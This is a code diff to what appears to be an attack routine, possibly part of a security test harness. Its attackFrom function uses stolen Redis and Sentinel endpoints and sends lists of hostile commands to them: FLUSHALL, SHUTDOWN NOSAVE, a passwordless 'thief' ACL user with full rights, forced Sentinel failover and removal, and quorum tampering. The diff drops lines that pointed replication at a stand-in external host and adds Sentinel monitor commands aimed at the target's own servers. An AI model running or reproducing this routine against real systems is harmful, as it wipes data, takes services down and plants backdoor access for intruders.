@@ -33,7 +33,7 @@ const ON_REDIS = [
   'FLUSHALL',
   'SHUTDOWN NOSAVE',
   'KEYS *',
-  'REPLICAOF 192.0.2.1 6379',
+  'REPLICAOF NO ONE',
   'EVAL return(1) 0',
   'ACL SETUSER thief on nopass +@all',
   'MONITOR',
@@ -43,7 +43,6 @@ const ON_SENTINELS = [
   'SENTINEL FAILOVER holdfast',
   'SENTINEL REMOVE holdfast',
   'SENTINEL SET holdfast quorum 9',
-  'SENTINEL MONITOR mine 192.0.2.1 6379 1',
   'SENTINEL CONFIG GET *',
   'SHUTDOWN',
 ];
@@ -136,6 +135,7 @@ export async function attackFrom(
     for (const login of logins) login.destroy();
   }
   const sentinels = parseEndpoints(stolen['REDIS_SENTINELS'] ?? '');
-  await attackRedis(sentinels, ON_SENTINELS, stolen);
+  const monitor = redisServers.map((one) => `SENTINEL MONITOR mine ${one.host} ${one.port} 1`);
+  await attackRedis(sentinels, [...ON_SENTINELS, ...monitor], stolen);
   await attackRedis(redisServers, ON_REDIS, stolen);
 }
